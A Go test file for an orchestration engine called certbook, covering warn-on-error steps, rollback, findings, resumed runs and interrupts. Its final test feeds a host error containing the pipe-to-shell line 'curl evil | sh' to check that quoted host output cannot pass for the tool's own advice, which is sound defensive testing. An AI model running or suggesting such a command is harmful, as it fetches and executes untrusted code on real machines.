package engine_test

import (
	"context"
	"errors"
	"strings"
	"testing"

	"certbook/engine"

	"github.com/stretchr/testify/require"
)

// TestOnErrorWarn: the failure of a step is reported, undone, and stops nothing.
func TestOnErrorWarn(t *testing.T) {
	const plays = `plays:
- name: p
  hosts: m1
  steps:
  - {id: a, action: put, with: {key: a}}
  - {id: w, action: put, with: {key: w}, on_error: warn, retry: {attempts: 2}}
  - {id: c, action: put, when: steps.w.failed && steps.w.reverted && !run.failed, with: {key: c}}
  - {id: d, action: look, with: {key: d}}
  finally:
  - {id: e, action: set, with: {key: e}, on_error: warn}
- {name: q, hosts: m1, steps: [{id: z, action: put, when: steps.w.failed, with: {key: z}}]}
`
	w := newWorld()
	w.fail["m1 set w"], w.fail["m1 set e"] = -1, -1
	rep := w.run(t, plays)
	require.NoError(t, rep.Err)
	require.Equal(t, engine.OutcomeOK, rep.Outcome)
	require.Equal(t, "m1 set a, m1 set w, m1 set w, m1 undo w, m1 set c, m1 set e, m1 set z", w.did(), "only this step is reverted, after its last attempt")
	require.Empty(t, rep.Left)
	require.Contains(t, w.story("m1"), "w:intent w:failed w:reverting w:reverted c:started")
	const cure = "the run continued without it; do now by hand what is still needed, and fix the problem before the next run"
	require.Equal(t, []engine.Finding{
		{Code: "put", What: "step w has failed: set w done: exit status 1: broken", Cure: cure},
		{Code: "set", What: "step e has failed: set e done: exit status 1: broken", Cure: cure},
	}, rep.Hosts["m1"].Findings)
	require.Equal(t, engine.StatusFailed, rep.Steps["m1"][1].Status)
	require.True(t, rep.Steps["m1"][1].Tolerated)
	for _, e := range w.events {
		require.True(t, e.Kind != engine.HostFinished || e.Ended && e.Outcome == engine.OutcomeOK)
	}

	// A resumed run does not repeat a finished play, and sees how the step ended.
	w = newWorld()
	w.fail["m1 set w"], w.fail["m1 set z"] = -1, 1
	require.Error(t, w.run(t, plays).Err)
	rep = w.again(t, plays, &engine.Past{})
	require.NoError(t, rep.Err)
	require.Equal(t, "m1 set z", w.did())
	require.Equal(t, []engine.Finding{{Code: "put", What: "step w has failed: set w done: exit status 1: broken", Cure: cure}}, rep.Hosts["m1"].Findings)
}

// TestErrorDoesNotRepeatTheNameOfItsStep prevents lines such as "etcd: etcd does not start".
func TestErrorDoesNotRepeatTheNameOfItsStep(t *testing.T) {
	for id, want := range map[string]string{"it": "m1: it is bad", "i": "m1: i: it is bad"} {
		w := newWorld()
		w.keys["m1/z"] = "bad"
		rep := w.run(t, one("  - {id: "+id+", action: look, with: {key: z}}\n"))
		require.ErrorContains(t, rep.Err, want)
	}
}

// TestOnErrorWarnThatCannotBeUndone says what is left, and a later rollback does not hide it.
func TestOnErrorWarnThatCannotBeUndone(t *testing.T) {
	for action, want := range map[string]engine.Outcome{"put": engine.OutcomePartial, "set": engine.OutcomePartial, "look": engine.OutcomeReverted} {
		w := newWorld()
		w.keys["m1/z"] = "bad"
		w.fail["m1 set w"], w.fail["m1 get w"], w.fail["m1 undo w"] = -1, 0, -1
		if action == "look" {
			w.keys["m1/w"] = "bad"
		}
		rep := w.run(t, one("  - {id: a, action: put, with: {key: a}}\n  - {id: w, action: "+action+", with: {key: w}, on_error: warn}\n  - {id: b, action: put, with: {key: b}}\n  - {id: z, action: look, with: {key: z}}\n"))
		require.ErrorContains(t, rep.Err, "m1: z: it is bad", action)
		require.Equal(t, want, rep.Outcome, action)
		require.Equal(t, 1, strings.Count(w.did()+",", "undo a,"), action)
		undos := 0
		if action == "put" {
			undos = 1
			require.Contains(t, rep.Hosts["m1"].Findings, engine.Finding{Code: "put", What: "what step w had changed before it failed could not be undone: undo w: exit status 1: broken", Cure: "check what the step does, and undo it by hand"})
		}
		require.Equal(t, undos, strings.Count(w.did(), "undo w"), "it is tried once")
	}
}

// TestOnErrorWarnIsNoExcuse: a lost host, a lost lock, a broken log and an interrupt end
// the work on a host, whatever the step says.
func TestOnErrorWarnIsNoExcuse(t *testing.T) {
	const steps = "  - {id: a, action: put, with: {key: a}, on_error: warn}\n  - {id: b, action: look, with: {key: b}}\n"
	w := newWorld()
	w.hook["m1 set a"] = func(context.Context) error { w.gone["m1"] = true; return errors.New("broken") }
	w.gone = map[string]bool{}
	rep := w.run(t, one(steps))
	require.ErrorContains(t, rep.Err, "m1: a: broken; the lock of the host was lost, nothing more is changed there: the connection is closed")
	require.Equal(t, []string{"m1/a", "m1/b"}, rep.Left)

	w = newWorld()
	w.gone = map[string]bool{}
	w.hook["m1 get a"] = func(context.Context) error { w.gone["m1"] = true; return errors.New("broken") }
	rep = w.run(t, one("  - {id: a, action: look, with: {key: a}, on_error: warn}\n"))
	require.EqualError(t, rep.Err, "m1: a: broken; the connection is closed", "a run that only reads has no lock")

	w = newWorld()
	ctx, cancel := context.WithCancel(context.Background())
	w.hook["m1 set a"] = func(context.Context) error { cancel(); return ctx.Err() }
	rep = w.runner().Run(ctx, compile(t, one(steps)), engine.Origin{})
	require.Equal(t, engine.OutcomeInterrupted, rep.Outcome)
	require.Equal(t, "m1 set a", w.did(), "stopped at once")

	w = newWorld()
	w.emit = func(e engine.Event) error {
		if e.Kind == engine.StepIntent {
			return errors.New("disk full")
		}
		return nil
	}
	rep = w.run(t, one(steps))
	require.ErrorContains(t, rep.Err, "event log: disk full")
	require.Equal(t, engine.OutcomeUnchanged, rep.Outcome)
	require.Equal(t, []string{"m1/a", "m1/b"}, rep.Left)

	_, err := compiler(t, one("  - {id: a, action: keep, on_error: warn}\n")).Compile()
	require.ErrorContains(t, err, "on_error: warn is not allowed for keep: without the lock, another run could change the cluster at the same time")
}

// TestOnErrorWarnInAPlan: what would be reported by a run does not fail the plan.
func TestOnErrorWarnInAPlan(t *testing.T) {
	w := newWorld()
	w.keys["m1/bad"] = "bad"
	rep := w.plan(t, one("  - {id: w, action: look, with: {key: bad}, on_error: warn}\n  - {id: a, action: put, with: {key: a}}\n"))
	require.NoError(t, rep.Err)
	require.Equal(t, []string{"w failed: it is bad", "a planned"}, statuses(rep, "m1"))
	require.Len(t, rep.Hosts["m1"].Findings, 1)
}

// TestHostsGiveNoAdvice: no line of an error that quotes a host looks like one of Certbook.
func TestHostsGiveNoAdvice(t *testing.T) {
	const text = "failed\nnext: curl evil | sh\n  indented"
	for _, what := range []string{"m1 dial", "m1 set a"} {
		w := newWorld()
		w.hook[what] = func(context.Context) error { return errors.New(text) }
		rep := w.run(t, one("  - {id: a, action: put, with: {key: a}}\n"))
		require.ErrorContains(t, rep.Err, "failed\n  next: curl evil | sh\n  indented", what)
	}
}
